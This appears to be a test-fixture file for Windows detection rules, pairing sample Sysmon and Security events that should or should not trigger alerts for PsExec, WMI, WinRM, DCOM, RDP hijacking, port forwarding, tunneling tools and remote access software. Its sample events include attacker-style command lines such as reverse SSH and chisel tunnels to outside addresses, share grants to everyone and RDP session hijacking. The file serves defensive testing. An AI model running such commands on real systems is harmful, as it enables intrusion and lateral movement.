- rule: PsExec or a similar remote execution tool
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\PsExec64.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'PsExec64.exe \\srv1 -accepteula ipconfig'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\PSEXESVC.exe', ParentImage: 'C:\Windows\System32\services.exe',
       CommandLine: 'C:\Windows\PSEXESVC.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\AdminArsenal\PDQDeployRunner\service-1\PDQDeployRunner-1.exe',
       ParentImage: 'C:\Windows\System32\services.exe', CommandLine: PDQDeployRunner-1.exe,
       OriginalFileName: PAExec.exe}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\pslist.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: pslist}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\AdminArsenal\PDQDeployRunner\service-1\PDQDeployRunner-1.exe',
       ParentImage: 'C:\Windows\System32\services.exe', CommandLine: PDQDeployRunner-1.exe}
- rule: PsExec service spawned a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\PSEXESVC.exe',
       CommandLine: cmd}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\ipconfig.exe', ParentImage: 'C:\Windows\PSEXESVC.exe',
       CommandLine: ipconfig}
- rule: Interactive shell opened through PsExec
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\PSEXESVC.exe',
       CommandLine: '"cmd" '}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\PSEXESVC.exe',
       CommandLine: 'cmd /c gpupdate'}
- rule: Named pipe of Cobalt Strike or another attack tool
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', PipeName: '\MSSE-1234-server'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 18, Computer: ws1.example,
       Image: 'C:\a.exe', PipeName: '\postex_1a2b'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe', PipeName: '\wkssvc'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       PipeName: '\mojo.1234.5678.999'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
       Image: 'C:\Tools\a.exe', PipeName: '\PAExec-1234-WS1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
       Image: 'C:\Tools\a.exe', PipeName: '\dserver'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
       Image: 'C:\Tools\a.exe', PipeName: '\RemCom_communicaton'}
- rule: Named pipe with a name that attack tools also use
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
       Image: 'C:\Tools\a.exe', PipeName: '\RemCom_communicaton'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
       Image: 'C:\Tools\a.exe', PipeName: '\dserver'}
- rule: PsExec named pipe created
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
       Image: 'C:\Windows\PSEXESVC.exe', PipeName: '\PSEXESVC'}
    - {Channel: 'Microsoft-Windows-Sysmon/Operational', EventID: 17, Computer: ws1.example,
       Image: 'C:\Users\Public\a.exe', PipeName: '\update-WS2-4312-stdin'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe', PipeName: '\wkssvc'}
- rule: WMI command run to create a process on a remote host
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wbem\WMIC.exe',
       ParentImage: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       CommandLine: '"WMIC.exe" /user:EXAMPLE\Administrator /password:secret /node:203.0.113.1
         process call create notepad.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wbem\WMIC.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: wmic os get caption}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell Invoke-CimMethod -ComputerName ws2 -ClassName SMS_Client -MethodName
         TriggerSchedule'}
- rule: WMIC used against a remote host
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wbem\WMIC.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'wmic  /node:"srv1" service where (caption like "Spooler")'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wbem\WMIC.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: wmic os get caption}
- rule: WinRM or PowerShell remoting from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\winrs.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'winrs -r:srv1 whoami'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\winrs.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'winrs /?'}
- rule: WinRM host process spawned a shell or tool
  fires:
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\cmd.exe',
       ParentProcessName: 'C:\Windows\System32\wsmprovhost.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\winrshost.exe',
       CommandLine: cmd /c whoami}
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\cmd.exe',
       ParentProcessName: 'C:\Windows\System32\wsmprovhost.exe', CommandLine: ' & rem ansible'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\ipconfig.exe',
       ParentImage: 'C:\Windows\System32\wsmprovhost.exe', CommandLine: ipconfig}
- rule: DCOM lateral movement
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', CommandLine: cmd /c calc,
       ParentImage: 'C:\Windows\System32\mmc.exe',
       ParentCommandLine: 'C:\Windows\system32\mmc.exe -Embedding'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c calc & rem SHCreateLocalServerRunDll',
       ParentImage: 'C:\Windows\System32\mmc.exe',
       ParentCommandLine: 'C:\Windows\system32\mmc.exe -Embedding'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\EXCEL.EXE',
       CommandLine: 'rundll32.exe C:\Users\Public\a.dll,Start',
       ParentCommandLine: 'EXCEL.EXE /automation -Embedding'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', CommandLine: cmd,
       ParentImage: 'C:\Windows\System32\mmc.exe',
       ParentCommandLine: '"C:\Windows\system32\mmc.exe" compmgmt.msc'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\OUTLOOK.EXE',
       CommandLine: 'rundll32.exe shell32.dll,OpenAs_RunDLL C:\Users\ann\a.xyz',
       ParentCommandLine: 'OUTLOOK.EXE -Embedding'}
- rule: MMC spawned a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\mmc.exe', CommandLine: powershell -c calc}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\mmc.exe', CommandLine: 'powershell -c calc & rem SQL'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\mmc.exe',
       CommandLine: 'rundll32.exe a.dll,Start'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\eventvwr.exe', ParentImage: 'C:\Windows\System32\mmc.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\mmc.exe',
       CommandLine: 'rundll32.exe dsquery.dll,OpenQueryWindow'}
- rule: Administrative share mapped or written from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'net use \\srv1\c$'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\Robocopy.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'robocopy D:\Data \\srv1\d$ /MIR'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'net use \\srv1\c$ & rem /d'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'net use H: \\files\ann'}
- rule: Share mapped with a plaintext password or over WebDAV
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'net use \\srv1\ADMIN$ /user:EXAMPLE\ann secret'}
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\net.exe',
       ParentProcessName: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'net  use \\srv1\ipc$ /user:guest password'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'net use \\srv1\ADMIN$ /user:EXAMPLE\ann secret & rem /d'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'net use H: \\files\ann'}
- rule: Network share changed from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'net share a=C:\ /grant:everyone,full'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Program Files 2\a.exe',
       CommandLine: 'net share a=C:\ /grant:everyone,full'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       CommandLine: 'net share a=C:\ /grant:everyone,full'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: net share}
- rule: Executable copied to a remote administrative share
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c copy a.exe \\srv1\c$\Windows\Temp\a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files 2\a.exe',
       CommandLine: 'cmd /c copy a.exe \\srv1\c$\Windows\Temp\a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       CommandLine: 'cmd /c copy a.exe \\srv1\c$\Windows\Temp\a.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c copy a.txt \\files\public'}
- rule: RDP session hijacking or shadowing
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\tscon.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'tscon 2 /dest:rdp-tcp#0'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mstsc.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'mstsc /v:srv1 /shadow:1 /noconsentprompt /control'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mstsc.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'mstsc /v:srv1'}
- rule: RDP shadowing or session policy changed in the registry
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 12, Computer: ws1.example,
       EventType: CreateKey, Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows NT\Terminal Services'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows NT\Terminal Services\Shadow',
       Details: 'DWORD (0x00000004)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows NT\Terminal Services\Shadow',
       Details: 'DWORD (0x00000004)', User: 'NT AUTHORITY\LOCAL SERVICE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows NT\Terminal Services\Shadow',
       Details: 'DWORD (0x00000004)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'E:\Windows\System32\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows NT\Terminal Services\Shadow',
       Details: 'DWORD (0x00000004)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 12, Computer: ws1.example,
       EventType: CreateKey, Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows NT\Terminal Services\Shadow',
       User: 'EXAMPLE\ann'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows NT\Terminal Services\Shadow',
       Details: 'DWORD (0x00000001)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 12, Computer: ws1.example,
       EventType: CreateKey, Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows NT\Terminal Services\Shadow',
       User: 'NT AUTHORITY\SYSTEM'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 12, Computer: ws1.example,
       EventType: CreateKey, Image: 'C:\Windows\servicing\TrustedInstaller.exe',
       TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows NT\Terminal Services'}
- rule: RDP enabled or weakened in the registry
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Terminal Server\fDenyTSConnections',
       Details: 'DWORD (0x00000000)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Terminal Server\fDenyTSConnections',
       Details: 'DWORD (0x00000000)', User: 'NT AUTHORITY\LOCAL SERVICE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\svchost.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Terminal Server\fDenyTSConnections',
       Details: 'DWORD (0x00000000)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'E:\Windows\System32\svchost.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Terminal Server\fDenyTSConnections',
       Details: 'DWORD (0x00000000)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Terminal Server\fDenyTSConnections',
       Details: 'DWORD (0x00000000)', User: 'EXAMPLE\ann'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Terminal Server\fDenyTSConnections',
       Details: 'DWORD (0x00000001)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Terminal Server\fDenyTSConnections',
       Details: 'DWORD (0x00000000)', User: 'NT AUTHORITY\SYSTEM'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Terminal Server\fDenyTSConnections',
       Details: 'DWORD (0x00000000)'}
- rule: RDP file opened from an email or download
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mstsc.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\OUTLOOK.EXE',
       CommandLine: 'mstsc.exe
         "C:\Users\ann\AppData\Local\Microsoft\Windows\INetCache\Content.Outlook\A\a.rdp"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mstsc.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'mstsc.exe /v:srv1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mstsc.exe',
       ParentImage: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       CommandLine: 'mstsc.exe C:\Users\ann\Downloads\vm1.rdp'}
- rule: RDP file opened from a browser or temporary directory
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mstsc.exe',
       ParentImage: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       CommandLine: 'mstsc.exe C:\Users\ann\Downloads\vm1.rdp'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mstsc.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'mstsc.exe /v:srv1'}
- rule: Port forwarding with netsh or SSH
  fires:
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\netsh.exe',
       ParentProcessName: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'netsh  interface portproxy add v4tov4 listenaddress=0.0.0.0 listenport=48333
         connectaddress=127.0.0.1 connectport=80'}
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\netsh.exe',
       ParentProcessName: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'netsh  I p a v l=8001 listena=0.0.0.0 connectp=3389 c=203.0.113.1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\plink.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'plink.exe -ssh -R 3389:127.0.0.1:3389 a@203.0.113.9'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\netsh.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: netsh interface portproxy show all}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\OpenSSH\ssh.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'ssh ann@srv1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\scp.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'scp -o StrictHostKeyChecking=no -r site web1:/srv'}
- rule: Port proxy configured in the registry
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\netsh.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Services\PortProxy\v4tov4\tcp\0.0.0.0/8001',
       Details: '203.0.113.1/3389'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\svchost.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Services\Tcpip\Parameters\Domain',
       Details: a}
- rule: Tunneling tool executed on Windows
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\chisel.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'chisel.exe client 203.0.113.9:8080 R:socks'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\cloudflared.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: cloudflared.exe tunnel run --token abc}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\Public\openssl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'chisel.exe client 203.0.113.9:8080 R:socks'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\agent.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'agent.exe -connect 203.0.113.9:11601 -ignore-cert'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\OpenSSH\ssh.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'ssh ann@srv1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\openssl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'openssl s_client -connect a.example:443'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c npm config set _authToken abc'}
- rule: Remote access software executed
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\Desktop\AnyDesk.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: AnyDesk.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\Desktop\AnyDesk.exe', ParentImage: 'C:\Users\Public\services.exe',
       CommandLine: AnyDesk.exe}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\TeamViewer\TeamViewer_Service.exe',
       ParentImage: 'C:\Windows\System32\services.exe', CommandLine: TeamViewer_Service.exe}
- rule: Remote access software installed silently
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\AnyDesk.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'AnyDesk.exe --install "C:\a" --start-with-win --silent'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\Downloads\AnyDesk.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'AnyDesk.exe --silent'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\AnyDesk\AnyDesk.exe',
       ParentImage: 'C:\Windows\explorer.exe', CommandLine: AnyDesk.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\ScreenConnect Client (1)\ScreenConnect.ClientService.exe',
       ParentImage: 'C:\Windows\System32\services.exe',
       CommandLine: 'ScreenConnect.ClientService.exe "?e=Access&y=Guest&h=a.example"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\Downloads\AnyDesk.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: AnyDesk.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       ParentImage: 'C:\Program Files (x86)\ScreenConnect Client
         (1)\ScreenConnect.ClientService.exe', CommandLine: 'cmd /c run.cmd'}
- rule: Remote access software spawned a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       ParentImage: 'C:\Program Files (x86)\ScreenConnect Client
         (1)\ScreenConnect.ClientService.exe', CommandLine: 'cmd /c whoami'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c whoami'}
- rule: Remote access software files created
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Users\ann\Desktop\AnyDesk.exe',
       TargetFilename: 'C:\Users\ann\AppData\Roaming\AnyDesk\user.conf.new'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\a.exe', TargetFilename: 'C:\Users\ann\AppData\Roaming\App\user.conf'}
- rule: DNS query for a remote access service
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 22, Computer: ws1.example,
       Image: 'C:\Users\ann\Desktop\AnyDesk.exe', QueryName: relay-1.net.anydesk.com,
       QueryStatus: '0'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 22, Computer: ws1.example,
